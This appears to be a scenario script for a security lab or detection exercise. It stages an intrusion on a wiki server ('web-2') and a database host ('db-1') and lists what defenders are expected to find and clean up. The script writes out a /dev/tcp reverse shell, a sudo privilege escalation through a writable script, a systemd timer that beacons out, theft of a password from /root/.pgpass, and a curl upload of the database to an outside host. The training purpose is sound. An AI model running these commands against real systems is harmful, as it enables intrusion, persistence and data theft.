# One request to a wiki on web-2 starts a reverse shell, which becomes root by a script that sudo allows, and takes the database from db-1.
# After reports of hands-on intrusions by a wiki. The shell has no login and no history.
FROM=203.0.113.170 HOME_BASE=203.0.113.171 WORD=made-up-2
server $FROM
server $HOME_BASE
service web-2 wiki wiki 127.0.0.1 8090
forward web-2 /wiki/ 127.0.0.1:8090
on web-2 "install -o wiki /dev/stdin /opt/wiki/reindex <<<'#!/bin/sh'; echo 'wiki ALL=(root) NOPASSWD: /opt/wiki/reindex' >/etc/sudoers.d/wiki
  install -m600 /dev/stdin /root/.pgpass <<<'db-1:5432:shop:dba:$WORD'"
on db-1 "useradd -m -s /bin/bash dba; echo dba:$WORD | chpasswd; chown -R dba /var/lib/shop"
habit post web-2 /wiki/save
habit post web-2 /wiki/preview
settle customer web-2 /wiki/save
other_end() { outside "$HERE/internet.py" shell $HOME_BASE 4443; }
line() { typed "$1; echo 'shell@lab-0:# '"; }
login other_end

entry web-2 $FROM wiki.service
reached web-2 db-1
exposed /root/.pgpass
password dba

step web-2 - yes "$FROM" "$FROM posts to the wiki"
lasting web-2 "$FROM|$HOME_BASE|man-index|reindex"
post $FROM web-2 /wiki/preview "run setsid -f bash -c 'exec sh <>/dev/tcp/$HOME_BASE/4443 >&0 2>&0' </dev/null >/dev/null 2>&1"
also web-2 wiki yes "$HOME_BASE|\b(da)?sh\b" "which starts a shell; it still runs in the wiki's unit, connected to $HOME_BASE"
step web-2 wiki no 'uname|ps ax' "looks around"
line 'id; uname -a; ps ax | wc -l'
close
SETTLE=20 settle customer web-2 /wiki/save
step web-2 wiki yes reindex "adds a line to /opt/wiki/reindex"
line "echo 'exec sh' >>/opt/wiki/reindex"
step web-2 wiki yes '(?s)(?=.*reindex)(?=.*(sudo|root))' "runs it by sudo, and is root"
echo 'sudo /opt/wiki/reindex' >&7
soon on web-2 'pgrep -u root -x sh -P $(pgrep -d, -x sudo)'
close
customer web-2 /wiki/save
step web-2 root yes 'man-index' "leaves the timer man-index, which calls $HOME_BASE"
line "cd /etc/systemd/system; printf '%s\n' [Service] 'ExecStart=/usr/bin/curl -sm5 http://$HOME_BASE:8080/t' >man-index.service"
line "printf '%s\n' [Timer] OnCalendar=daily [Install] WantedBy=timers.target >man-index.timer; systemctl -q enable --now man-index.timer"
step web-2 root yes pgpass "reads /root/.pgpass (only its atime tells)"
line "printf '#!/bin/sh\necho %s\n' \$(cut -d: -f5 /root/.pgpass) >/tmp/.a; chmod +x /tmp/.a"
close
customer web-2 /wiki/save
step db-1 dba yes "web-2|${IP[web-2]}" "logs in from web-2 with that password, without a terminal"
session db-1 "\bdba\b|$HOME_BASE"
line "SSH_ASKPASS=/tmp/.a SSH_ASKPASS_REQUIRE=force ssh ${SSH_OPTIONS[*]} -n dba@db-1 'gzip </var/lib/shop/shop.db >/tmp/.d; curl -s -H Expect: -T /tmp/.d http://$HOME_BASE:8080/d; rm /tmp/.d'; rm /tmp/.a"
also db-1 dba no 'gzip|shop\.db' "packs the database"
also db-1 dba no "$HOME_BASE" "sends it to $HOME_BASE, and deletes the copy"
alert db-1 "Large upload from a database server to the internet"

UNITS=/etc/systemd/system
their_addresses $FROM $HOME_BASE
way web-2 process sh wiki
way web-2 process sh root
left web-2 process 'sudo /opt/wiki/reindex'
way web-2 line /opt/wiki/reindex 'exec sh'
# The timer stays loaded when its files are removed.
way web-2 unit man-index.timer or unit man-index.service
for file in $UNITS/man-index.{service,timer} $UNITS/timers.target.wants/man-index.timer; do left web-2 file "$file"; done
known_password $WORD dba db-1
way web-2 manual "the flaw in the wiki"
way web-2 manual "the rule of sudo for a script that the wiki can write"
keeps "the wiki's script" has_file web-2 /opt/wiki/reindex
keeps "the wiki's rule of sudo" has_line web-2 /etc/sudoers.d/wiki /opt/wiki/reindex
